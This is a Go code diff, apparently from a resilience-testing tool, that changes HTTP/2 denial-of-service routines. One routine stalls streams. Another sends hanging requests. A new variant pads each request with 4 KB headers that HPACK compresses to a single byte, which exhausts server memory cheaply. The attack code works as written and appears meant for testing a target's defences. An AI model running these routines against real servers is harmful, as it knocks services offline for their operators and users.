@@ -11,6 +11,8 @@ import (
 	"net"
 	"net/http"
 	"net/netip"
+	"slices"
+	"strings"
 	"sync"
 	"time"
 
@@ -68,16 +70,18 @@ func Streams() Attack {
 	return Attack{Name: "streams", IsBurst: true, bytesPerConnection: 48 << 20, open: stallStreams(endless, ""), usesTLS: true}
 }
 
-// HangingRequests returns the Attack of HTTP/2 clients whose requests the Backend never answers. It takes little memory.
-func HangingRequests() Attack {
+// HangingRequests returns the Attack of HTTP/2 clients whose requests the Backend never answers. Each request
+// has the given number of further headers with 4 KB, which HPACK compresses to one byte.
+func HangingRequests(largeHeaders int) Attack {
 	open := func(_ context.Context, c net.Conn, host string) error {
-		_, err := openStreams(c, host, "/stall", "")
+		large := hpack.HeaderField{Name: "x-padding", Value: strings.Repeat("x", 4000)}
+		_, err := openStreams(c, host, "/stall", slices.Repeat([]hpack.HeaderField{large}, largeHeaders)...)
 		return err
 	}
-	return Attack{Name: "hanging requests", bytesPerConnection: 4 << 20, open: open, usesTLS: true}
+	return Attack{Name: "hanging requests", IsBurst: true, bytesPerConnection: 12 << 20, open: open, usesTLS: true}
 }
 
-// Attacks returns each Attack that fills memory. The Target must compress text with zstd if a client asks for that.
+// Attacks returns each Attack that fills buffers or connections. The Target must compress text with zstd if a client asks for that.
 func Attacks() []Attack {
 	return []Attack{
 		Downloads(),
@@ -179,7 +183,7 @@ func stallUpload(_ context.Context, c net.Conn, host string) error {
 // stallStreams requests responses of the given size on HTTP/2 streams that have no window for a body.
 func stallStreams(size int, encoding string) func(context.Context, net.Conn, string) error {
 	return func(_ context.Context, c net.Conn, host string) error {
-		frames, err := openStreams(c, host, fmt.Sprint("/download?bytes=", size), encoding)
+		frames, err := openStreams(c, host, fmt.Sprint("/download?bytes=", size), hpack.HeaderField{Name: "accept-encoding", Value: encoding})
 		if err != nil {
 			return err
 		}
@@ -197,7 +201,7 @@ func stallStreams(size int, encoding string) func(context.Context, net.Conn, str
 }
 
 // openStreams sends as many requests as one HTTP/2 connection can have.
-func openStreams(c net.Conn, host, path, encoding string) (*http2.Framer, error) {
+func openStreams(c net.Conn, host, path string, headers ...hpack.HeaderField) (*http2.Framer, error) {
 	secure := tls.Client(c, &tls.Config{ServerName: host, NextProtos: []string{"h2"}, InsecureSkipVerify: true})
 	fmt.Fprint(secure, http2.ClientPreface)
 	frames := http2.NewFramer(secure, secure)
@@ -205,16 +209,22 @@ func openStreams(c net.Conn, host, path, encoding string) (*http2.Framer, error)
 		return nil, err
 	}
 
+	headers = append([]hpack.HeaderField{
+		{Name: ":method", Value: "GET"},
+		{Name: ":scheme", Value: "https"},
+		// Sensitive fields stay out of the connection's table, which has room for only one large header.
+		{Name: ":authority", Value: host, Sensitive: true},
+		{Name: ":path", Value: path, Sensitive: true},
+	}, headers...)
 	var block bytes.Buffer
 	encoder := hpack.NewEncoder(&block)
-	for _, h := range [][2]string{{":method", "GET"}, {":scheme", "https"}, {":authority", host}, {":path", path}, {"accept-encoding", encoding}} {
-		// Sensitive fields stay out of the connection's table, so the block is valid for every stream.
-		if err := encoder.WriteField(hpack.HeaderField{Name: h[0], Value: h[1], Sensitive: true}); err != nil {
-			return nil, err
-		}
-	}
-
 	for i := range uint32(streamsPerConnection) {
+		block.Reset()
+		for _, h := range headers {
+			if err := encoder.WriteField(h); err != nil {
+				return nil, err
+			}
+		}
 		request := http2.HeadersFrameParam{StreamID: 2*i + 1, BlockFragment: block.Bytes(), EndHeaders: true, EndStream: true}
 		if err := frames.WriteHeaders(request); err != nil {
 			return nil, err
